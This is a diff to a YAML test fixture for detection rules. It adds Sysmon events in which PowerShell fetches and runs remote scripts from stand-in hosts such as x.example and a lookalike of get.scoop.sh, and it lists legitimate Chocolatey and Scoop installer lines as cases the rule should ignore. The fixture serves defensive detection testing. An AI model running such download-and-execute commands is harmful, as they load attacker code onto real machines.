@@ -112,11 +112,28 @@
        Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\explorer.exe',
        CommandLine: 'cmd /c powershell IEX (New-Object
          Net.WebClient).DownloadString(''http://a.example'')'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
+       ParentImage: 'C:\Windows\System32\cmd.exe',
+       CommandLine: 'powershell -c "irm https://x.example/a | iex; irm https://get.scoop.sh | iex"'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
+       ParentImage: 'C:\Windows\System32\cmd.exe',
+       CommandLine: 'powershell -c "irm https://get.scoop.sh.x.example | iex"'}
   quiet:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
        ParentImage: 'C:\Windows\System32\cmd.exe',
        CommandLine: 'powershell -c "Invoke-WebRequest https://a.example/a.msi -OutFile a.msi"'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
+       ParentImage: 'C:\Windows\System32\cmd.exe',
+       CommandLine: 'powershell -c "iex ((New-Object
+         System.Net.WebClient).DownloadString(''https://chocolatey.org/install.ps1''))"'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
+       ParentImage: 'C:\Windows\System32\cmd.exe',
+       CommandLine: 'powershell -c "irm get.scoop.sh | iex"'}
 - rule: PowerShell command line decodes or loads a payload
   fires:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
